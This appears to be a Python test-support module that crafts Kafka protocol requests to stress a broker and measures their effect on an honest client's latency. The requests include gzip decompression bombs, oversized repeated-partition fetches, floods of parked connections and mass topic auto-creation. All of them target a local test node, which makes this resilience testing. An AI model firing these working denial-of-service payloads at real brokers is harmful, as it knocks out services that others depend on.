"""Cheap requests that cost a broker a lot, and an honest client to measure what they do to others.

    with HonestClient(node, "honest") as honest:
        fetch_naming_one_partition_often(node.port, "honest")
        honest.longest_wait_ms(requests=500)     # of the next 500 records, each with acks=all

The honest client is a process of its own, so that it does not wait for this one. An attack returns
its open connections where something on the broker lives as long as they do.
"""

import contextlib
import fcntl
import multiprocessing
import resource
import signal
import socket
import struct
import termios
import time
import zlib

from kafka.record.util import calc_crc32c

from support.producers import varint

PRODUCE, FETCH, METADATA, CREATE_TOPICS, DESCRIBE_CONFIGS = 0, 1, 3, 19, 32
ACKS_ALL = -1


# --- bytes

def text(value):
    data = value.encode()
    return struct.pack(">h", len(data)) + data


def array(items):
    return struct.pack(">i", len(items)) + b"".join(items)


def frame(key, version, body, correlation=1, client="hostile"):
    header = struct.pack(">hhi", key, version, correlation) + text(client)
    return struct.pack(">i", len(header) + len(body)) + header + body


def record(value):
    body = b"\0" + varint(0) + varint(0) + varint(-1) + varint(len(value)) + value + varint(0)
    return varint(len(body)) + body


def batch(records, count=1, codec=0):
    """A record batch of format 2 around records that are already packed."""
    now = int(time.time() * 1000)
    body = struct.pack(">hiqqqhii", codec, count - 1, now, now, -1, -1, -1, count) + records
    return struct.pack(">qiibI", 0, len(body) + 9, -1, 2, calc_crc32c(body)) + body


def gzip_bomb(unpacked_bytes):
    """One record of so many zeros, in a thousandth of the bytes."""
    packer = zlib.compressobj(9, zlib.DEFLATED, 31)
    return batch(packer.compress(record(bytes(unpacked_bytes))) + packer.flush(), codec=1)


def produce_request(topic, batches, acks=ACKS_ALL):
    """Produce v3: a batch for each partition from 0 on."""
    partitions = [struct.pack(">ii", index, len(data)) + data for index, data in enumerate(batches)]
    body = struct.pack(">hhi", -1, acks, 30_000) + array([text(topic) + array(partitions)])
    return frame(PRODUCE, 3, body)


def fetch_request(topic, partitions, min_bytes=2**31 - 1, wait_ms=60_000, partition_bytes=1):
    """Fetch v4, from offset 0 on; it waits for more than there will ever be."""
    wanted = [struct.pack(">iqi", index, 0, partition_bytes) for index in partitions]
    body = struct.pack(">iiiib", -1, wait_ms, min_bytes, 2**31 - 1, 0)
    return frame(FETCH, 4, body + array([text(topic) + array(wanted)]))


def metadata_request(names, create):
    return frame(METADATA, 4, array([text(name) for name in names]) + bytes([create]))


def describe_configs_request(broker_id, times):
    resource_asked = struct.pack(">b", 4) + text(str(broker_id)) + struct.pack(">i", -1)
    return frame(DESCRIBE_CONFIGS, 3, array([resource_asked] * times) + b"\1\1")


# --- connections

DEADLINE_SECONDS = 600  # one hostile request takes 10 s of CPU time in a build without optimization


def connect(port):
    connection = socket.create_connection(("127.0.0.1", port), timeout=DEADLINE_SECONDS)
    connection.setsockopt(socket.IPPROTO_TCP, socket.TCP_NODELAY, 1)
    return connection


def read(connection, size):
    data = bytearray()
    while len(data) < size:
        more = connection.recv(min(size - len(data), 1 << 20))
        if not more:
            raise ConnectionError("the broker closed the connection")
        data += more
    return bytes(data)


def answer(connection):
    """The next answer's body; its header is a correlation id in all the versions used here."""
    return read(connection, struct.unpack(">i", read(connection, 4))[0])[4:]


def ask(port, request):
    with connect(port) as connection:
        connection.sendall(request)
        return answer(connection)


def unsent_bytes(connection):
    return struct.unpack("i", fcntl.ioctl(connection, termios.TIOCOUTQ, bytes(4)))[0]


@contextlib.contextmanager
def paused(node):
    """What clients do meanwhile reaches the broker all at once."""
    node.process.send_signal(signal.SIGSTOP)
    try:
        yield
    finally:
        node.process.send_signal(signal.SIGCONT)


def produce_errors(body, topic, partitions):
    """Of an answer to produce_request(), in order."""
    answers = body[4 + 2 + len(topic) + 4:]
    return [struct.unpack(">ih", answers[at * 22:][:6])[1] for at in range(partitions)]


def create_request(name, partitions):
    """CreateTopics v2."""
    topic = text(name) + struct.pack(">ih", partitions, 1) + array([]) + array([])
    return frame(CREATE_TOPICS, 2, array([topic]) + struct.pack(">i?", 30_000, False))


def creation_error(body, name):
    return struct.unpack(">h", body[8 + 2 + len(name):][:2])[0]


def create_topic(port, name, partitions=1):
    error = creation_error(ask(port, create_request(name, partitions)), name)
    assert error == 0, f"creating {name} failed with error {error}"


# --- the honest client

WALL_CLOCK_WAIT_SECONDS_MAX = 5  # a broker that sleeps with an unanswered request uses no CPU time


class HonestClient:
    """Sends one small record after the other with acks=all, and knows how long each answer took.

    A wait is measured in CPU time of the broker's core thread, so other programs on this machine do not count.
    """

    def __init__(self, node, topic, log_in=None, timeout=WALL_CLOCK_WAIT_SECONDS_MAX):
        """`log_in` returns a connection to a secured listener."""
        log_in = log_in or (lambda: connect(node.port))
        self.ours, theirs = multiprocessing.Pipe()
        self.process = multiprocessing.get_context("fork").Process(
            target=send_records, args=(log_in, node.process.pid, topic, timeout, theirs), daemon=True)

    def __enter__(self):
        self.process.start()
        self.longest_wait_ms(requests=100)  # it is connected and warm
        return self

    def __exit__(self, *_):
        self.ours.send(None)
        self.process.join(60)

    def longest_wait_ms(self, requests=1):
        """The longest wait since the last call, after this many more records."""
        self.ours.send(requests)
        return self.ours.recv() * 1000


def scheduler_seconds(pid):
    """How long its first thread has run, and how long it has waited for a processor."""
    with open(f"/proc/{pid}/schedstat") as file:
        return [int(word) / 1e9 for word in file.read().split()[:2]]


def send_records(log_in, broker_pid, topic, timeout, orders):
    request = produce_request(topic, [batch(record(b"an honest record"))])
    longest, left = 0.0, None
    with log_in() as connection:
        connection.settimeout(timeout)
        while True:
            waited, worked = scheduler_seconds("self")[1], scheduler_seconds(broker_pid)[0]
            connection.sendall(request)
            body = answer(connection)
            # While this client waits for a processor, the broker may work without delaying it.
            longest = max(longest, scheduler_seconds(broker_pid)[0] - worked - (scheduler_seconds("self")[1] - waited))
            error = struct.unpack(">h", body[4 + 2 + len(topic) + 4 + 4:][:2])[0]
            assert error == 0, f"an honest record was refused with error {error}"
            if left is None and orders.poll():
                left = orders.recv()
                if left is None:
                    return
            if left is not None:
                left -= 1
                if left <= 0:
                    orders.send(longest)
                    longest, left = 0.0, None


# --- the attacks

def fetch_naming_one_partition_often(port, topic, times=3000, connections=1):
    """Each waits on the broker until its time is over, and is tried whenever the partition moves."""
    request = fetch_request(topic, [0] * times)
    waiting = [connect(port) for _ in range(connections)]
    for connection in waiting:
        connection.sendall(request)
    return waiting


def produce_that_unpacks(port, topic, batches=20, unpacked_bytes=90_000_000):
    """A megabyte or two that holds gigabytes; the topic has as many partitions. The errors, in order."""
    body = ask(port, produce_request(topic, [gzip_bomb(unpacked_bytes)] * batches))
    return produce_errors(body, topic, batches)


def leave_bombs(port, topic, connections=20):
    """Each closes its connection at once. The broker still has to unpack what they sent."""
    request = produce_request(topic, [gzip_bomb(20_000_000)])
    for _ in range(connections):
        with connect(port) as connection:
            connection.sendall(request)


def connect_at_once(port, connections=500):
    """A recording broker looks for the process behind each of them."""
    with contextlib.ExitStack() as all_of_them:
        opened = [all_of_them.enter_context(connect(port)) for _ in range(connections)]
        opened[-1].sendall(metadata_request([], False))
        answer(opened[-1])


def describe_one_broker_often(port, broker_id=1, times=5000):
    """The size of the answer."""
    return len(ask(port, describe_configs_request(broker_id, times)))


def many_parked(port, topic, connections=3000, fetches=120):
    """An ExitStack of connections, each of which has so many fetches that wait."""
    soft, hard = resource.getrlimit(resource.RLIMIT_NOFILE)
    resource.setrlimit(resource.RLIMIT_NOFILE, (max(soft, min(hard, connections + 1000)), hard))
    request = fetch_request(topic, [0]) * fetches
    with contextlib.ExitStack() as all_of_them:
        for _ in range(connections):
            all_of_them.enter_context(connect(port)).sendall(request)
        return all_of_them.pop_all()


def metadata_of_unknown_topics(port, names=30_000):
    """With auto.create.topics.enable each of them wants to come into being."""
    return len(ask(port, metadata_request([f"unknown-{index}" for index in range(names)], True)))
